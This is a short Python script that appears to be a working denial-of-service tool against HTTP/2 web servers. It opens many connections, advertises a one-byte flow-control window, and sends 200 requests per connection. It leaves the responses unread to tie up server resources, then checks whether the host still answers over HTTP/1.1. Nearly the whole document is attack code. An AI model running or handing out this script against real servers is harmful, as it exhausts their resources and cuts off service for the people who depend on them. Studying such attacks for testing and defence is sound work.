"""Leaves HTTP/2 responses unread, and prints the status that the same address then gets over HTTP/1.1.

usage: unread.py ADDRESS HOST CONNECTIONS
"""

import http.client
import socket
import sys

STREAMS = 200
HEADERS, SETTINGS = 1, 4
address, host, count = sys.argv[1], sys.argv[2], int(sys.argv[3])


def frame(kind, flags, stream, payload):
    return len(payload).to_bytes(3, "big") + bytes([kind, flags]) + stream.to_bytes(4, "big") + payload


connections = [socket.create_connection((address, 80), timeout=30) for _ in range(count)]
for connection in connections:
    get = bytes([0x82, 0x86, 0x84, 1, len(host)]) + host.encode()
    window_of_one_byte = frame(SETTINGS, 0, 0, bytes([0, 4, 0, 0, 0, 1]))
    requests = b"".join(frame(HEADERS, 5, 2 * index + 1, get) for index in range(STREAMS))
    connection.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + window_of_one_byte + requests)
    reader, answered = connection.makefile("rb"), 0
    while answered < STREAMS:
        head = reader.read(9)
        reader.read(int.from_bytes(head[:3], "big"))
        answered += head[3] == HEADERS
client = http.client.HTTPConnection(address, timeout=30)
client.request("GET", "/", headers={"Host": host})
print(client.getresponse().status)
